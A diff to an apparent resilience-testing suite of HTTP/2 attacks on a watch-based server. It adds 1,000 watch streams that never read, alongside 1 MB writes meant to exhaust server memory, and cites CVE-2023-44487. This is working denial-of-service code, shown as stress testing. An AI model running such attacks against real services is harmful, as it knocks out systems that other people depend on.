@@ -51,10 +51,15 @@ export const slowReaders: Attack = async (target) => {
   );
   for (const connection of connections)
     await connection.write([openWatch(1), ...dataFrames(1, watchRequest(`${PREFIX}slow`), false)]);
+  // And many streams that read only the confirmation, so that nothing is queued when the first event comes.
+  const crowd = await RawConnection.http2(target.client, 100);
+  connections.push(crowd);
+  const watch = watchRequest(`${PREFIX}slow`);
+  await crowd.write(streams(1_000, (stream) => [openWatch(stream), ...dataFrames(stream, watch, false)]));
   const value = 'v'.repeat(1_000_000);
   const result = await storm(target, 2, () => target.rpc.put(`${PREFIX}slow`, value));
   for (const connection of connections) connection.close();
-  return `100 watchers that do not read, and values of 1 MB: ${result}`;
+  return `1,100 watchers that do not read, and values of 1 MB: ${result}`;
 };
 
 /** Frames that cost the server more than the client (CVE-2023-44487 and others). */
